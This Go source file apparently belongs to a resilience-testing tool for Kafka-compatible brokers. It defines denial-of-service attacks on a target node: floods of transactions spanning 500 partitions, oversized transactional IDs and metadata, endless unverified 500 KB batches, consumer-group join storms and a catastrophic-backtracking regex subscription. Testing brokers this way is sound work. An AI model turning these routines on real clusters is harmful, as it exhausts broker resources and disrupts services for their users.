package main

import (
	"context"
	"crypto/rand"
	"fmt"
	"io"
	"net"
	"strings"
	"time"

	"github.com/twmb/franz-go/pkg/kmsg"

	"github.com/gregorhq/gregor/internal/kafka"
	"github.com/gregorhq/gregor/internal/record"
)

// This file contains the attacks on transactions and on consumer groups that use the KIP-848 protocol.

const (
	// wideTopic is the topic that these attacks use. It has widePartitions partitions.
	wideTopic      = "wide"
	widePartitions = 500
	// longestTransactionMs is the default of transaction.max.timeout.ms.
	longestTransactionMs = 900_000
)

// transaction is a transactional producer.
type transaction struct {
	id       string
	producer int64
	epoch    int16
}

// newTransaction registers a new transactional id with the given prefix.
func newTransaction(c net.Conn, prefix string) (*transaction, error) {
	id := prefix + rand.Text()
	request := kmsg.NewPtrInitProducerIDRequest()
	request.Version, request.TransactionalID, request.TransactionTimeoutMillis = 4, &id, longestTransactionMs
	response, err := call(c, request)
	if err != nil {
		return nil, err
	}
	r := response.(*kmsg.InitProducerIDResponse)
	if r.ErrorCode != 0 {
		return nil, kafka.ErrorCode(r.ErrorCode)
	}
	return &transaction{id, r.ProducerID, r.ProducerEpoch}, nil
}

// addAllPartitions adds every partition of wideTopic to the transaction.
func (x *transaction) addAllPartitions(c net.Conn) error {
	request := kmsg.NewPtrAddPartitionsToTxnRequest()
	request.Version, request.TransactionalID, request.ProducerID, request.ProducerEpoch = 3, x.id, x.producer, x.epoch
	request.Topics = []kmsg.AddPartitionsToTxnRequestTopic{{Topic: wideTopic}}
	for p := range int32(widePartitions) {
		request.Topics[0].Partitions = append(request.Topics[0].Partitions, p)
	}
	_, err := call(c, request)
	return err
}

// prepareTransactions creates wideTopic and waits until the node can start transactions. If the node never can, it
// returns an error, so that an attack that had no effect does not count as passed.
func prepareTransactions(ctx context.Context, t *target) error {
	if err := t.createTopic(ctx, wideTopic, widePartitions); err != nil {
		return err
	}
	if err := awaitCoordinator(ctx, t, transactionCoordinator); err != nil {
		return err
	}
	c, err := t.dial(ctx)
	if err != nil {
		return err
	}
	defer c.Close()
	for ctx.Err() == nil {
		if _, err = newTransaction(c, ""); err == nil {
			return nil
		}
		time.Sleep(10 * time.Millisecond)
	}
	return fmt.Errorf("%w: %w", errNotStarted, err)
}

// eachTransaction calls f with one new transactional id after another, on ten connections, until ctx ends.
func eachTransaction(ctx context.Context, t *target, prefix string, f func(net.Conn, *transaction) error) error {
	if err := prepareTransactions(ctx, t); err != nil {
		return err
	}
	return t.each(ctx, 10, func(c net.Conn) error {
		for {
			x, err := newTransaction(c, prefix)
			if err == nil {
				err = f(c, x)
			}
			if err != nil {
				return err
			}
		}
	})
}

func transactionalIDs(ctx context.Context, t *target) error {
	list := kmsg.NewPtrListTransactionsRequest()
	return eachTransaction(ctx, t, strings.Repeat("x", 900), func(c net.Conn, x *transaction) (err error) {
		if x.producer%100 == 0 {
			_, err = call(c, list)
		}
		return err
	})
}

func openTransactions(ctx context.Context, t *target) error {
	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) error {
		if err := x.addAllPartitions(c); err != nil {
			return err
		}
		describe := kmsg.NewPtrDescribeTransactionsRequest()
		for range 1000 {
			describe.TransactionalIDs = append(describe.TransactionalIDs, x.id)
		}
		_, err := call(c, describe)
		return err
	})
}

func manyMarkers(ctx context.Context, t *target) error {
	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) error {
		if err := x.addAllPartitions(c); err != nil {
			return err
		}
		end := kmsg.NewPtrEndTxnRequest()
		end.Version, end.TransactionalID, end.ProducerID, end.ProducerEpoch = 3, x.id, x.producer, x.epoch
		end.Commit = x.producer%2 == 0
		_, err := call(c, end)
		return err
	})
}

// unverifiedBatches sends batches for partitions that are not part of the transaction. The leader has to hold each one
// until the coordinator has answered.
func unverifiedBatches(ctx context.Context, t *target) error {
	if err := prepareTransactions(ctx, t); err != nil {
		return err
	}
	return t.each(ctx, 100, func(c net.Conn) error {
		x, err := newTransaction(c, "")
		if err != nil {
			return err
		}
		options := record.DefaultBatchOptions()
		options.Transactional, options.Producer, options.Sequence = true, kafka.Producer{ID: x.producer, Epoch: x.epoch}, 0
		b := record.NewBuilder(options)
		b.Add(time.Now().UnixMilli(), nil, make([]byte, 500<<10))
		request := produce(wideTopic, b.Build())
		request.TransactionID = &x.id
		go func() { _, _ = io.Copy(io.Discard, c) }()
		for encoded := frame(request); ; {
			if _, err := c.Write(encoded); err != nil {
				return err
			}
		}
	})
}

func transactionalOffsets(ctx context.Context, t *target) error {
	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
		return err
	}
	metadata := strings.Repeat("m", 1000)
	return eachTransaction(ctx, t, "", func(c net.Conn, x *transaction) error {
		commit := kmsg.NewPtrTxnOffsetCommitRequest() // version 5 adds the group to the transaction (KIP-890)
		commit.Version, commit.TransactionalID, commit.ProducerID, commit.ProducerEpoch = 5, x.id, x.producer, x.epoch
		commit.Group, commit.Topics = x.id, []kmsg.TxnOffsetCommitRequestTopic{{Topic: wideTopic}}
		for p := range int32(widePartitions) {
			commit.Topics[0].Partitions = append(commit.Topics[0].Partitions,
				kmsg.TxnOffsetCommitRequestTopicPartition{Partition: p, Offset: 1, LeaderEpoch: -1, Metadata: &metadata})
		}
		_, err := call(c, commit)
		return err
	})
}

// joinConsumerGroup returns the first heartbeat of a new member, without a subscription.
func joinConsumerGroup(group string) *kmsg.ConsumerGroupHeartbeatRequest {
	request := kmsg.NewPtrConsumerGroupHeartbeatRequest()
	request.Version, request.Group, request.MemberID, request.RebalanceTimeoutMillis = 1, group, rand.Text(), 300_000
	request.Topics = []kmsg.ConsumerGroupHeartbeatRequestTopic{}
	return request
}

// consumerMembers adds members to one group. Each new member makes the coordinator assign all partitions again.
func consumerMembers(ctx context.Context, t *target) error {
	if err := t.createTopic(ctx, wideTopic, widePartitions); err != nil {
		return err
	}
	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
		return err
	}
	describe := kmsg.NewPtrConsumerGroupDescribeRequest()
	describe.Groups = []string{"crowded"}
	return t.each(ctx, 10, func(c net.Conn) error {
		for {
			for range 20 {
				request := joinConsumerGroup("crowded")
				request.SubscribedTopicNames = []string{wideTopic}
				if _, err := call(c, request); err != nil {
					return err
				}
			}
			if _, err := call(c, describe); err != nil {
				return err
			}
		}
	})
}

// consumerPatterns creates groups that each subscribe with a different regular expression. Matching one of them against
// a long topic name takes many steps.
func consumerPatterns(ctx context.Context, t *target) error {
	for i := range 200 {
		if err := t.createTopic(ctx, fmt.Sprintf("%s-%d", strings.Repeat("a", 200), i), 1); err != nil {
			return err
		}
	}
	if err := awaitCoordinator(ctx, t, groupCoordinator); err != nil {
		return err
	}
	return t.each(ctx, 10, func(c net.Conn) error {
		for {
			request := joinConsumerGroup(rand.Text())
			pattern := fmt.Sprintf("(a?){100}a{100}-.*|%s", request.Group)
			request.SubscribedTopicRegex = &pattern
			if _, err := call(c, request); err != nil {
				return err
			}
		}
	})
}
